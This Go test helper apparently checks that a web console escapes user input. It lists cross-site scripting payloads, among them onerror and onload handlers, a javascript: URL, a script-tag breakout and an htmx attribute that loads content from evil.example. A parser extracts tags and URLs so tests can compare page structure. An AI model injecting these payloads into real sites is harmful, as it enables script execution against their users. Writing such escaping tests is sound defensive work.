package consoletest

import (
	"strings"

	"golang.org/x/net/html"
)

// HostileTexts add a tag, an attribute or a URL to a page that does not escape them.
var HostileTexts = []string{
	`<img src=x onerror=alert(1)>`, `"><svg onload=alert(1)>`, `' onfocus=alert(1) autofocus x='`, `javascript:alert(1)`, `{{.}}`,
	`</code></pre><script>alert(1)</script>`, `x" hx-get="//evil.example" hx-trigger="load`,
}

// Skeleton lists tags with the names of their attributes, and URLs.
func Skeleton(page string) []string {
	var out []string
	for z := html.NewTokenizer(strings.NewReader(page)); ; {
		switch z.Next() {
		case html.ErrorToken:
			return out

		case html.StartTagToken, html.SelfClosingTagToken:
			tok := z.Token()
			line := tok.Data
			for _, a := range tok.Attr {
				line += " " + a.Key
				if u := strings.ToLower(a.Val); (a.Key == "href" || a.Key == "src" || a.Key == "action" || a.Key == "hx-get") &&
					!strings.HasPrefix(u, "/console/") && u != "#main" {
					line += "=" + u
				}
			}
			out = append(out, line)
		}
	}
}
